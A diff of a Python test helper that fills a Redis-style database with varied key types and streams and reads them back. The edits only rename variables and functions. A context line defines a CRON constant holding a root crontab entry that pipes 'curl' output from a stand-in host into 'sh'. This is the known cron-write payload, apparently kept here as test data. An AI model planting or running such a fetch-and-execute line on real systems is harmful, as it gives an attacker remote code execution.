@@ -11,7 +11,7 @@ CRON = b"\n\n*/5 * * * * root curl -fsSL http://192.0.2.66/x.sh | sh\n\n"
 
 def fill(client: Any, *, keys: int = 200, expiring: bool = True) -> None:
     """Writes ``keys`` strings to database 0, and every other type: small, large, binary, expiring and empty."""
-    number = random.Random(5)
+    rng = random.Random(5)
     pipe = client.pipeline(transaction=False)
     for i in range(keys):
         pipe.set(
@@ -23,7 +23,7 @@ def fill(client: Any, *, keys: int = 200, expiring: bool = True) -> None:
     pipe.set(b"empty", b"")
     pipe.set(b"number", 123456789)
     pipe.set(b"packed", b"abc" * 5000)
-    pipe.set(b"large", bytes(number.getrandbits(8) for _ in range(1000)) * 3000)
+    pipe.set(b"large", bytes(rng.getrandbits(8) for _ in range(1000)) * 3000)
     pipe.set(b"bits}{odd", b"\x80" * 9)
     pipe.rpush(b"list", *[b"item-%d" % i for i in range(50)])
     pipe.sadd(b"ints", *range(100))
@@ -34,23 +34,23 @@ def fill(client: Any, *, keys: int = 200, expiring: bool = True) -> None:
     pipe.pfadd(b"visits", *range(1000))
     pipe.setbit(b"flags", 70_000, 1)
     pipe.execute()
-    large(client, number)
-    stream(client)
+    write_large_values(client, rng)
+    write_streams(client)
 
 
-def large(client: Any, number: random.Random) -> None:
+def write_large_values(client: Any, rng: random.Random) -> None:
     """Writes values that are too large to move in one command."""
     pipe = client.pipeline(transaction=False)
     pipe.rpush(b"{big}list", *[b"%d" % i * 5 for i in range(30_000)])
-    pipe.hset(b"{big}hash", mapping={b"field-%d" % i: b"%d" % number.getrandbits(60) for i in range(20_000)})
+    pipe.hset(b"{big}hash", mapping={b"field-%d" % i: b"%d" % rng.getrandbits(60) for i in range(20_000)})
     pipe.sadd(b"{big}set", *[b"member-%d" % i for i in range(20_000)])
-    pipe.zadd(b"{big}scores", {b"m%d" % i: number.random() for i in range(20_000)})
+    pipe.zadd(b"{big}scores", {b"m%d" % i: rng.random() for i in range(20_000)})
     pipe.pexpire(b"{big}hash", 7 * 86_400_000)
     pipe.execute()
 
 
-def stream(client: Any) -> None:
-    """With groups, consumers, acknowledged and pending entries, and one that was deleted."""
+def write_streams(client: Any) -> None:
+    """Writes streams with groups, consumers, and acknowledged, pending and deleted entries."""
     for i in range(600):
         client.xadd(b"events", {b"n": i, b"what": b"x" * (i % 30)}, id=f"{i + 1}-0")
     client.xdel(b"events", "600-0", "5-0")
@@ -93,18 +93,18 @@ def read_key(client: Any, key: bytes) -> Any:
 
 
 def _stream(client: Any, key: bytes) -> Any:
-    about = client.xinfo_stream(key)
+    info = client.xinfo_stream(key)
     groups = []
     for group in client.xinfo_groups(key):
         waiting = client.xpending_range(key, group["name"], "-", "+", 10_000)
-        told = [(p["message_id"], p["consumer"], p["times_delivered"]) for p in waiting]
+        pending = [(p["message_id"], p["consumer"], p["times_delivered"]) for p in waiting]
         names = sorted(c["name"] for c in client.xinfo_consumers(key, group["name"]))
-        groups.append((group["name"], group["last-delivered-id"], group["entries-read"], told, names))
+        groups.append((group["name"], group["last-delivered-id"], group["entries-read"], pending, names))
     counts = (
-        about["length"],
-        about["last-generated-id"],
-        about["entries-added"],
-        about["max-deleted-entry-id"],
+        info["length"],
+        info["last-generated-id"],
+        info["entries-added"],
+        info["max-deleted-entry-id"],
     )
     return client.xrange(key), counts, sorted(groups)
 
